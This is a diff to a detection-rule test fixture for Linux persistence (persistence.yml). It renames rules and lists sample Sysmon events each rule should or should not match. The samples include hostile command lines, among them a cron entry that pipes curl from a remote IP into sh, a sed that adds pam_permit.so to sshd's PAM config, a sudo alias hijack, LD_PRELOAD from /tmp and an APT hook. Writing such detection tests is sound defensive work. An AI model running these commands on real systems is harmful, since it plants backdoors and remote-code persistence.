@@ -1,5 +1,5 @@
-# What the rules of persistence.yml have to match, and what they must leave alone.
-- rule: Job for cron written
+# Events that the rules in persistence.yml must match, and events that they must not match.
+- rule: Cron job created or modified
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/bash, TargetFilename: /etc/cron.d/sync,
     User: root}
@@ -9,7 +9,7 @@
     User: root}
   - 'Dec 22 09:00:00 web1 crontab[31]: (alice) LIST (alice)'
 
-- rule: Job that downloads code, or hides it
+- rule: Cron job that downloads or hides code
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c echo ''* * * * * root curl http://192.0.2.7/x|sh'' > /etc/cron.d/apache', User: root}
@@ -24,7 +24,7 @@
       -c crontab -l > /root/crontab.bak, User: root}
   - 'Dec 22 09:00:00 web1 CRON[77]: (alice) CMD (curl -fsS https://status.example/ping >/dev/null)'
 
-- rule: Command put off with at
+- rule: Job scheduled with at
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/at, CommandLine: at
       now + 5 minutes, User: alice}
@@ -32,7 +32,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/at, CommandLine: at
       -l, User: root}
 
-- rule: Unit for systemd written
+- rule: Systemd unit created or modified
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/vim.basic, TargetFilename: /etc/systemd/system/sync.service,
     User: root}
@@ -46,7 +46,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/systemctl, TargetFilename: /etc/systemd/system/multi-user.target.wants/x.service,
     User: root}
 
-- rule: Unit for systemd from a temporary folder
+- rule: Systemd unit started from a temporary directory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/systemctl, CommandLine: systemctl
       enable /tmp/x.service, User: root}
@@ -56,7 +56,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/systemctl, CommandLine: systemctl
       enable nginx, User: root}
 
-- rule: Generator for units of systemd written
+- rule: Systemd generator created
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/cp, TargetFilename: /etc/systemd/system-generators/x,
     User: root}
@@ -64,7 +64,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/dpkg, TargetFilename: /usr/lib/systemd/system-generators/lvm2,
     User: root}
 
-- rule: Old start script written
+- rule: Init script or rc.local modified
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/bash, TargetFilename: /etc/rc.local,
     User: root}
@@ -76,7 +76,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/cat, CommandLine: cat
       /etc/rc.local, User: root}
 
-- rule: Profile of all shells changed
+- rule: System-wide shell profile modified
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/tee, TargetFilename: /etc/profile.d/a.sh,
     User: root}
@@ -84,7 +84,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/dpkg, TargetFilename: /etc/profile.d/vte.sh,
     User: root}
 
-- rule: Trap put into the profile of a shell
+- rule: Backdoor added to a shell profile
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: bash
       -c echo "alias sudo=/tmp/.s" >> ~/.bashrc, User: root}
@@ -92,7 +92,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c echo export PATH=$PATH:~/bin >> ~/.bashrc', User: root}
 
-- rule: Library loaded into every program
+- rule: Modification of /etc/ld.so.preload
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/bash, TargetFilename: /etc/ld.so.preload,
     User: root}
@@ -104,7 +104,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/dpkg, TargetFilename: /etc/ld.so.preload,
     User: root}
 
-- rule: Program started with a library from a temporary folder
+- rule: LD_PRELOAD from a temporary directory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/sudo, CommandLine: sudo
       LD_PRELOAD=/tmp/x.so apache2, User: root}
@@ -114,7 +114,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: bash
       -c LD_PRELOAD=/usr/lib/libjemalloc.so.2 redis-server, User: root}
 
-- rule: Module for logons replaced
+- rule: PAM module replaced
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/cp, TargetFilename: /usr/lib/x86_64-linux-gnu/security/pam_unix.so,
     User: root}
@@ -124,7 +124,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/dpkg, TargetFilename: /usr/lib/x86_64-linux-gnu/security/pam_unix.so,
     User: root}
 
-- rule: Rules for logons changed
+- rule: PAM configuration modified
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/vim.basic, TargetFilename: /etc/pam.d/sshd,
     User: root}
@@ -132,7 +132,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/dpkg, TargetFilename: /etc/pam.d/sshd,
     User: root}
 
-- rule: Password not asked for any more
+- rule: PAM authentication backdoor
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: bash
       -c sed -i '1i auth sufficient pam_permit.so' /etc/pam.d/sshd, User: root}
@@ -140,7 +140,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/grep, CommandLine: grep
       pam_permit.so /etc/pam.d/common-auth, User: root}
 
-- rule: Hook of the system written
+- rule: Linux event hook created
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/bash, TargetFilename: /etc/update-motd.d/99-x,
     User: root}
@@ -150,7 +150,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/bin/dpkg, TargetFilename: /usr/lib/udev/rules.d/60-x.rules,
     User: root}
 
-- rule: Hook of the system that runs a shell
+- rule: Command added to a udev rule or APT hook
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c echo ''APT::Update::Pre-Invoke {"/tmp/x"};'' > /etc/apt/apt.conf.d/42x', User: root}
@@ -160,7 +160,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c echo ''APT::Install-Recommends 0;'' > /etc/apt/apt.conf.d/42x', User: root}
 
-- rule: Script for a web server put among uploads
+- rule: Possible web shell in an upload directory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 11, Computer: web1, Image: /usr/sbin/php-fpm8.2,
     TargetFilename: /var/www/html/wp-content/uploads/2026/12/x.php, User: www-data}
